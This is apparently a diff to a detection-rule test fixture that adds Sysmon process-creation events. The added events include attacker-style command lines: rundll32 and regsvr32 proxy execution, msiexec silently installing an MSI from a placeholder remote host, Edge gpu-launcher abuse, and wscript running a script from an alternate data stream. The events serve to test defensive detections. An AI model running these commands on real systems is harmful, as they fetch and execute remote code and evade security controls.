@@ -49,6 +49,9 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\regsvr32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: 'regsvr32 /s C:\Users\Public\a.dll'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\regsvr32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'regsvr32 /s C:\Users\Public\a.dll \ProgramData\Microsoft\a'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\regsvr32.exe', ParentImage: 'C:\Windows\System32\msiexec.exe',
@@ -61,6 +64,10 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: 'rundll32 shell32.dll,ShellExec_RunDLL calc.exe'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'rundll32.exe javascript:"\..\mshtml,RunHTMLApplication ";document.write()
+         url.dll,OpenURL http'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\explorer.exe',
@@ -76,6 +83,9 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: 'rundll32.exe C:\Temp\a.png,Run'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'rundll32 C:\Users\Public\a.dll,Start printui.dll'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\msiexec.exe',
@@ -87,6 +97,9 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: 'rundll32.exe a.dll,#1'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'C:\Windows\System32\rundll32.exe C:\Users\Public\a.dll,#1'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\explorer.exe',
@@ -126,6 +139,12 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\msiexec.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: 'msiexec.exe /y C:\Users\ann\a.dll'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\msiexec.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'msiexec /q /i http://a.example/a.msi /l*v a.log'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\msiexec.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'msiexec /q /i http://a.example/a.msi A="C:\Program Files"'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\msiexec.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
@@ -185,6 +204,9 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\conhost.exe', ParentImage: 'C:\Windows\explorer.exe',
        CommandLine: conhost.exe --headless powershell -c calc}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\forfiles.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'forfiles /p c:\windows\system32 /m notepad.exe /c calc.exe aws ssm'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\forfiles.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
@@ -203,6 +225,9 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
        ParentImage: 'C:\Windows\System32\sdiagnhost.exe', CommandLine: powershell -c calc}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\regsvr32.exe',
+       CommandLine: 'cmd /c a.bat & rem shell32.dll'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\forfiles.exe',
@@ -262,6 +287,11 @@
        ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: 'msedge.exe --disable-gpu-sandbox --gpu-launcher="C:\Windows\System32\calc.exe
          &&"'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Program Files (x86)\Microsoft\Edge\Application\msedge.exe',
+       ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'msedge.exe --disable-gpu-sandbox --gpu-launcher="C:\Windows\System32\calc.exe
+         &&" --browser-subprocess-path=appdata'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Program Files (x86)\Microsoft\Edge\Application\msedge.exe',
@@ -284,6 +314,9 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: 'cmd /c type a.exe > C:\Temp\log.txt:a.exe'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\wscript.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'wscript.exe C:\Temp\a.txt:b.vbs & rem Unblock-File'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
